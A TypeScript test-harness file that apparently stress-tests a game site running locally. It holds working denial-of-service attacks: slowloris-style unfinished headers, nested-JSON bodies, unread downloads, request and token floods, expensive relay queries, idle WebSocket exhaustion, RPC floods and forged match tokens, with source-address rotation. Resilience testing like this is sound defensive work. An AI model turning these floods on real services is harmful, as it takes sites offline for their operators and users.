import { connect, createSecureContext, type TLSSocket } from "node:tls";
import { Wallet, ZeroAddress, ZeroHash } from "ethers";
import { finalizeEvent, generateSecretKey } from "nostr-tools/pure";
import { WebSocket } from "ws";
import { LIVE_PATH, MATCH_PARAMETER } from "../../../protocol/api/live";
import { LOBBY_PATH } from "../../../protocol/api/lobby";
import { CHANGES_PATH } from "../../../protocol/api/siteNetwork";
import { CLIENT_SUBJECT, MATCH_SUBJECT, TOKENS_PATH } from "../../../protocol/api/tokens";
import { encodeInput } from "../../../protocol/game/liveMessages";
import { KINDS, NOSTR_PATH } from "../../../protocol/nostr/nostr";
import { seatSubject } from "../../../relayer/layer2/sequencer/api/seatLane";
import { Tokens } from "../../../runtime/http/tokens";
import type { LargeBoard } from "./largeBoard";

// The process that runs one attack against a site on this machine. It ends when its parent disconnects.

/** The attacker's first IP address. The honest player uses it too, like a pupil in the attacker's class. */
export const SHARED_ADDRESS = "127.0.1.1";
const MAX_ATTACK_MS = 300_000;
const RECONNECT_MS = 250;
/** All connections share one context, because creating it would take most of the attacker's CPU time. */
const TLS = { secureContext: createSecureContext({ ca: [] }), rejectUnauthorized: false };

export interface Orders {
  readonly attack: keyof typeof ATTACKS;
  /** Number of IP addresses to attack from, at most 250. */
  readonly addresses: number;
  readonly origin: string;
  readonly filesOrigin: string;
  readonly chainId: number;
  /** The CID of the largest file of the sample games. */
  readonly file: string;
  readonly board: LargeBoard;
  /** Lets the attacker sign any number of tokens, as if it had solved their challenges on a GPU. */
  readonly tokenSecret: string;
  /** The match tokens of both seats of the attacker's own real-time match. Only `ownMatchFlood` gets them. */
  readonly matchTokens: readonly string[];
}

/** Counts of what the attacker got back, by HTTP status or error code. */
export type Responses = Record<string, number>;

const times = (count: number, each: (n: number) => unknown): void =>
  void Array.from({ length: count }, (_, n) => each(n));
const nested = (lists: number): string => `[${Array(lists).fill("[".repeat(2_900) + "]".repeat(2_900))}]`;
const UPGRADE = {
  connection: "upgrade",
  upgrade: "websocket",
  "sec-websocket-version": "13",
  "sec-websocket-key": "AAAAAAAAAAAAAAAAAAAAAA==",
};

class Attacker {
  readonly responses: Responses = {};
  private readonly tokens: Tokens;
  private opened = 0;

  constructor(readonly orders: Orders) {
    this.tokens = new Tokens(orders.tokenSecret);
  }

  /** Builds an HTTP request, which is a POST if it has a body. */
  request(path: string, more: Record<string, string> = {}, body?: string): string {
    const content = body !== undefined && { "content-type": "application/json", "content-length": body.length };
    const headers = Object.entries({ host: new URL(this.orders.origin).host, ...content, ...more });
    const lines = headers.map(([name, value]) => `${name}: ${value}\r\n`).join("");
    return `${body === undefined ? "GET" : "POST"} ${path} HTTP/1.1\r\n${lines}\r\n${body ?? ""}`;
  }

  token(subject: string): string {
    return this.tokens.issue(subject, 3_600);
  }

  bearer(subject: string): Record<string, string> {
    return { authorization: `Bearer ${this.token(subject)}` };
  }

  /** Sends a request on a new connection, and closes it when the response begins. */
  once(request: string): void {
    const socket = this.open().once("data", (bytes: Buffer) => {
      this.isResponse(bytes);
      socket.destroy();
    });
    socket.write(request);
  }

  /** Sends the next request as soon as a response begins, and reconnects when the connection is closed. */
  flood(next: () => string): void {
    const socket = this.open().on("close", () => setTimeout(() => this.flood(next), RECONNECT_MS));
    socket.on("data", (bytes: Buffer) => this.isResponse(bytes) && socket.write(next())).write(next());
  }

  /** Sends text and never reads the response. The connection is replaced when it is closed. */
  hold(text: string): void {
    this.open()
      .on("close", () => setTimeout(() => this.hold(text), 20 * RECONNECT_MS))
      .pause()
      .write(text);
  }

  /** Keeps a WebSocket open, and passes each message to `respond`. */
  socket(path: string, respond: (message: string, socket: WebSocket) => void = () => undefined): void {
    const url = this.orders.origin.replace("http", "ws") + path;
    const socket = new WebSocket(url, { localAddress: this.nextAddress(), family: 4, ...TLS });
    socket.on("open", () => this.count("101")).on("error", () => this.count("refused"));
    socket.on("message", (data) => respond(String(data), socket));
    socket.on("close", () => setTimeout(() => this.socket(path, respond), 20 * RECONNECT_MS));
  }

  private open(): TLSSocket {
    const port = Number(new URL(this.orders.origin).port);
    const source = { localAddress: this.nextAddress() };
    return connect({ host: "127.0.0.1", port, ...TLS, ...source }).on("error", ({ code }: NodeJS.ErrnoException) =>
      this.count(`${code}`),
    );
  }

  private nextAddress(): string {
    return SHARED_ADDRESS.replace(/1$/, `${1 + (this.opened++ % this.orders.addresses)}`);
  }

  private isResponse(bytes: Buffer): boolean {
    const [, status] = /^HTTP\/1\.1 (\d{3})/.exec(bytes.toString("latin1", 0, 12)) ?? [];
    if (status !== undefined) this.count(status);
    return status !== undefined;
  }

  private count(outcome: string): void {
    this.responses[outcome] = (this.responses[outcome] ?? 0) + 1;
  }
}

/** Runs `each` for `count` connections, opening about 500 of them per second. */
const gradually = (count: number, each: (n: number) => unknown): void =>
  times(count, (n) => setTimeout(each, 2 * n, n));

/** Authenticates to the Nostr relay with a new key, and then repeats a query that matches no index entry. */
function scanRelay(message: string, socket: WebSocket): void {
  const [type, challenge = ""] = JSON.parse(message) as readonly string[];
  const filters = [
    { kinds: [0], "#i": [""] },
    { kinds: [10_050], authors: [..."abcdefghijklmnopqrst"], "#d": [""] },
  ];
  if (type === "AUTH") {
    const tags = Object.entries({ relay: socket.url, challenge });
    const proof = { kind: KINDS.auth, created_at: Math.floor(Date.now() / 1_000), tags, content: "" };
    socket.send(JSON.stringify(["AUTH", finalizeEvent(proof, generateSecretKey())]));
  } else socket.send(JSON.stringify(["REQ", "scan", ...Array.from({ length: 8 }, (_, n) => filters[n % 2])]));
}

const livePath = (token: string): string => `${LIVE_PATH}?${MATCH_PARAMETER}=${token}`;

/** Responds to each of the referee's messages with more inputs than its rate limit allows in a second. */
function floodInputs(_message: string, socket: WebSocket): void {
  times(100, (input) => socket.send(encodeInput({ stamp: 0, input })));
}

export const ATTACKS = {
  /** WebSocket handshakes at a path that has no WebSocket, 100 per second. */
  falseUpgrades: (attacker) => setInterval(() => attacker.once(attacker.request("/x", UPGRADE)), 10),
  /** Deeply nested JSON: 284 kB at three routes ten times per second, and a flood of bodies that the proxy lets pass. */
  nestedJson(attacker) {
    for (const path of ["/rollup/transactions", "/rpc", "/sponsor/accounts"]) {
      const large = attacker.request(path, {}, nested(49));
      const small = attacker.request(path, {}, nested(2));
      setInterval(() => attacker.once(large), 100);
      gradually(70, () => attacker.flood(() => small));
    }
  },
  /** Downloads that are never read: one on each of 1,000 connections, and 500 on one connection. */
  unreadDownloads(attacker) {
    const { file, filesOrigin } = attacker.orders;
    const download = attacker.request(`/files/${file}`, { host: new URL(filesOrigin).host });
    attacker.hold(download.repeat(500));
    gradually(1_000, () => attacker.hold(download));
  },
  /** 1,000 downloads of a 64 MB board that are never read: as a frame, as a file and by block. */
  unreadBoards(attacker) {
    const { board, filesOrigin } = attacker.orders;
    const headers = { host: new URL(filesOrigin).host, "sec-fetch-dest": "iframe", "accept-encoding": "gzip" };
    gradually(1_000, (n) => {
      const block = board.blocks[n % board.blocks.length];
      const paths = [`/boards/${board.cid}`, `/files/${board.cid}`, `/ipfs/${block}?gzip`];
      attacker.hold(attacker.request(paths[n % paths.length] as string, headers));
    });
  },
  /** 6,000 connections whose request headers never end. */
  halfSentRequests: (attacker) => gradually(6_000, () => attacker.hold("GET / HTTP/1.1\r\nx: ")),
  /** 500 connections that read from the sequencer and the indexer without pause. */
  requestFlood: (attacker) =>
    gradually(500, (n) => attacker.flood(() => attacker.request(n % 5 === 0 ? "/api/batches" : "/rollup/games"))),
  /** The same flood at the sequencer, with another client token on each connection. */
  tokenFlood: (attacker) =>
    gradually(500, (n) => {
      const request = attacker.request("/rollup/games", attacker.bearer(`${CLIENT_SUBJECT}attacker-${n}`));
      attacker.flood(() => request);
    }),
  /** Requests for accounts, gifts and challenges, without any proof of work. */
  signUpFlood(attacker) {
    const body = JSON.stringify({ address: Wallet.createRandom().address });
    const requests = ["/sponsor/accounts", "/sponsor/fund"].map((path) => attacker.request(path, {}, body));
    for (const request of [...requests, attacker.request(`${TOKENS_PATH}/challenge`)]) {
      gradually(70, () => attacker.flood(() => request));
    }
  },
  /** 200 connections to the Nostr relay that repeat expensive queries. */
  relayScans: (attacker) => gradually(200, () => attacker.socket(NOSTR_PATH, scanRelay)),
  /** 3,000 idle WebSockets to the lobby, the change stream and the Nostr relay. */
  idleSockets: (attacker) =>
    gradually(3_000, (n) => attacker.socket([LOBBY_PATH, CHANGES_PATH, NOSTR_PATH][n % 3] as string)),
  /** 200 connections that request RPC calls through the indexer and the web server. */
  rpcFlood(attacker) {
    const proof = { method: "eth_getProof", params: [ZeroAddress, Array(16).fill(ZeroHash), "latest"] };
    const viaIndexer = attacker.request(`/api/chains/${attacker.orders.chainId}/rpc`, {}, JSON.stringify(proof));
    let calls = 0;
    const uncached = (): string => {
      const params = [`0x${`${calls++}`.padStart(40, "0")}`, "latest"];
      return attacker.request("/rpc", {}, JSON.stringify({ jsonrpc: "2.0", id: 1, method: "eth_getBalance", params }));
    };
    gradually(100, () => {
      attacker.flood(() => viaIndexer);
      attacker.flood(uncached);
    });
  },
  /** 1,000 connections that flood the seat lane, each with another seat token. */
  seatFlood: (attacker) =>
    gradually(1_000, (n) => {
      const index = 1_000_000 + n;
      const token = attacker.bearer(seatSubject(index, BigInt(index), new Uint8Array(20)));
      const request = attacker.request(`/rollup/sessions/${index}`, token);
      attacker.flood(() => request);
    }),
  /**
   * 500 connections that ask the referee for matches that it does not have, and 100 such WebSocket handshakes per second.
   * Half of the tokens are forged. The others are signed and never repeat, like tokens kept from earlier matches.
   */
  unknownMatchFlood(attacker) {
    let requests = 0;
    const next = (headers?: Record<string, string>): string => {
      requests += 1;
      const token = requests % 2 === 0 ? "forged" : attacker.token(`${MATCH_SUBJECT}1:${requests}`);
      return attacker.request(livePath(token), headers);
    };
    gradually(500, () => attacker.flood(next));
    setInterval(() => attacker.once(next(UPGRADE)), 10);
  },
  /**
   * With the first token of the attacker's own match, 500 connections that ask the referee for that match, and 100
   * WebSocket handshakes per second. With the second token, four WebSockets that flood the match with inputs.
   */
  ownMatchFlood(attacker) {
    const [first = "", second = ""] = attacker.orders.matchTokens.map(livePath);
    gradually(500, () => attacker.flood(() => attacker.request(first)));
    setInterval(() => attacker.once(attacker.request(first, UPGRADE)), 10);
    times(4, (n) => setTimeout(() => attacker.socket(second, floodInputs), 5 * RECONNECT_MS * n));
  },
} satisfies Record<string, (attacker: Attacker) => unknown>;

if (require.main === module) {
  process.once("message", (orders: Orders) => {
    const attacker = new Attacker(orders);
    ATTACKS[orders.attack](attacker);
    process.on("message", () => process.send?.(attacker.responses)).send?.("attacking");
  });
  process.on("disconnect", () => process.exit());
  setTimeout(() => process.exit(1), MAX_ATTACK_MS);
}
